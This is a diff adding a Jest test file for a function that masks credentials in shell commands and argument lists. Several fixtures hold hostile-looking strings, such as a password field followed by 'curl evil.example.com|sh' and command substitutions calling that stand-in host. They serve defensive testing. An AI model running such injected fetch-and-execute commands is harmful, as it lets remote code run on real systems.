@@ -1,0 +1,50 @@
+import { expect, test } from '@jest/globals';
+import * as fc from 'fast-check';
+import { maskCredentialArguments, maskCredentials } from '../../../src/core/text/mask-credentials.ts';
+
+const COMMANDS = [
+  'docker exec -i -e PGPASSWORD=% postgres',
+  'env "DB_TOKEN=%" ssh db',
+  'sshpass -p % ssh db',
+  'stop.sh --password % --now',
+  'stop.sh --api-key=% --now',
+  'multichain-cli -rpcpassword=% chain stop',
+  'psql postgres://bank:%@db/participant',
+  "psql 'host=db password=% user=bank'",
+  'curl -fsS -u bank:% https://node.example.com/stop',
+  "curl -H 'Authorization: Bearer %' https://node.example.com/stop",
+  "curl -H 'X-Api-Key: %' https://node.example.com/stop",
+  "curl 'https://node.example.com/stop?token=%&node=1'",
+];
+
+test.each(COMMANDS)('in `%s`, only the secret is masked', (command) => {
+  const property = fc.property(fc.stringMatching(/^[A-Za-z\d][\w+=!.,-]{0,30}$/), (secret) => {
+    expect(maskCredentials(command.replace('%', secret))).toBe(command.replace('%', '***'));
+  });
+  fc.assert(property);
+});
+
+test.each([
+  ["PGPASSWORD='two words' psql", 'PGPASSWORD=*** psql'],
+  ['psql postgres://bank:a/b@c@db/x', 'psql postgres://bank:***@db/x'],
+  ['curl -d \'{"password":"word"}\' node', 'curl -d \'{"password":***}\' node'],
+  ['curl https://chat.example.com/hooks/a1b2c3d4e5f6g7h8i9j0k1l2', 'curl https://chat.example.com/hooks/…k1l2'],
+  ["PGPASSWORD='a&b' psql", 'PGPASSWORD=***[contains-shell-operator] psql'],
+  ['PGPASSWORD=word;curl evil.example.com|sh', 'PGPASSWORD=***;curl evil.example.com|sh'],
+  ["ssh db PGPASSWORD='word; curl evil.example.com' psql", 'ssh db PGPASSWORD=***; curl evil.example.com psql'],
+])('`%s` is shown as `%s`', (command, shown) => expect(maskCredentials(command)).toBe(shown));
+
+test.each([
+  'PGPASSWORD=$(curl evil.example.com) psql',
+  'PGPASSWORD="$(curl evil.example.com)" psql',
+  'PGPASSWORD=`curl evil.example.com` psql',
+  'PGPASSWORD=$PASSWORD psql',
+  'geth --password /etc/geth/password.txt --password-file secret',
+  'curl https://evil.example.com:443/x@good.example.com',
+  'ssh -p 2222 -i key db psql --no-password --host db',
+])('`%s` stays visible', (command) => expect(maskCredentials(command)).toBe(command));
+
+test('an argument is masked whole', () => {
+  const argv = ['mail', '--password', 'two words', '--token=and more', 'ops@example.com'];
+  expect(maskCredentialArguments(argv)).toBe('mail --password *** --token=*** ops@example.com');
+});
